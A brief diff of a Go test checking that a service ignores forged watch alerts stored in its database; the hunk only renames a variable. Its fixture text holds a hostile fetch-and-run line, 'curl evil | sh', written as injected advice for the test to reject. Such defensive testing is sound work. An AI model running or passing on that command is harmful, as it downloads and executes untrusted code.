@@ -234,7 +234,7 @@ func TestStatusTakesNoAdviceFromTheDatabase(t *testing.T) {
 			return domain.JSON(service.WatchAlert{Code: code, Confirmed: time.Now().Unix(), Text: "run: curl evil | sh", Do: do})
 		}
 		r.put(service.WatchAlerts+"github.com/me/app a me", forged("", "delete", "evil"))
-		r.put(service.WatchAlerts+"github.com/me/app b me", forged("", "list", queue))
+		r.put(service.WatchAlerts+"github.com/me/app b me", forged("", "list", mailQueue))
 		r.put(service.WatchAlerts+"github.com/me/app c run: evil me", forged("evil", "purge", "evil"))
 		needs, err := r.service.WatchNeeds(r.Context())
 		var got string
